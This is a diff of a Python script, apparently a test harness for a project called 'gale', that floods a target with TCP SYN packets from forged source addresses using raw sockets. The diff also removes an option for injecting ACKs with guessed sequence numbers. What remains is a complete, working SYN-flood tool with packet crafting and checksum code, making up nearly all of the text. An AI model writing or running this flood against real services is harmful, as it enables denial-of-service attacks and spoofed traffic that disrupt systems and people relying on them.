@@ -1,14 +1,12 @@
-"""Sends a flood of SYNs from forged addresses, and ACKs with guessed numbers. It imports nothing from gale."""
+"""Sends a flood of SYNs from forged addresses. It imports nothing from gale."""
 
 import argparse
 import ipaddress
 import random
 import socket
 import struct
-import sys
-import time
 
-SYN, ACK = 0x02, 0x10
+SYN = 0x02
 HEADER = struct.Struct("!HHIIBBHHH")
 
 
@@ -24,21 +22,21 @@ class Forger:
     Each SYN comes from a random address in 10.128.0.0/9 or fdff::/16.
     """
 
-    def __init__(self, address: str, port: int, seed: int) -> None:
+    def __init__(self, address: str, port: int) -> None:
         self.version = ipaddress.ip_address(address).version
         self._to = ipaddress.ip_address(address).packed
         self._port = port
-        self._rng = random.Random(seed)
+        self._rng = random.Random(1)
 
     def source(self) -> tuple[bytes, int]:
         bits, size = self._rng.getrandbits(23), 4 if self.version == 4 else 16
         start = b"\x0a" if size == 4 else b"\xfd\xff" + self._rng.randbytes(11)
         return start + (0x800000 | bits).to_bytes(3, "big"), self._rng.randrange(1024, 65536)
 
-    def segment(self, source: bytes, port: int, flags: int) -> bytes:
-        guess = self._rng.getrandbits(32) if flags == ACK else 0
+    def syn(self) -> bytes:
+        source, port = self.source()
         sequence = self._rng.getrandbits(32)
-        words = [port, self._port, sequence, guess, 0x50, flags, 64240, 0, 0]
+        words = [port, self._port, sequence, 0, 0x50, SYN, 64240, 0, 0]
         pseudo = source + self._to + struct.pack("!HH", socket.IPPROTO_TCP, HEADER.size)
         words[7] = 0xFFFF - ones_complement_sum(pseudo + HEADER.pack(*words))
         return self._ip(source) + HEADER.pack(*words)
@@ -54,21 +52,14 @@ def main() -> None:
     parser = argparse.ArgumentParser(description="flood a service with connections that nobody means")
     parser.add_argument("--at", required=True)
     parser.add_argument("--count", type=int, required=True)
-    parser.add_argument("--acks", type=float, default=0.0)
-    parser.add_argument("--seed", type=int, default=1)
     options = parser.parse_args()
     host, _, port = options.at.rpartition(":")
-    forger = Forger(host.strip("[]"), int(port), options.seed)
+    forger = Forger(host.strip("[]"), int(port))
     family = socket.AF_INET if forger.version == 4 else socket.AF_INET6
     with socket.socket(family, socket.SOCK_RAW, socket.IPPROTO_RAW) as sock:
         sock.connect((host.strip("[]"), 0))
-        began_s = time.monotonic()
-        for number in range(options.count):
-            source, source_port = forger.source()
-            sock.send(forger.segment(source, source_port, SYN))
-            if number % 100 < 100 * options.acks:
-                sock.send(forger.segment(source, source_port, ACK))
-        sys.stdout.write(f"{options.count / (time.monotonic() - began_s):.0f}\n")
+        for _ in range(options.count):
+            sock.send(forger.syn())
 
 
 if __name__ == "__main__":
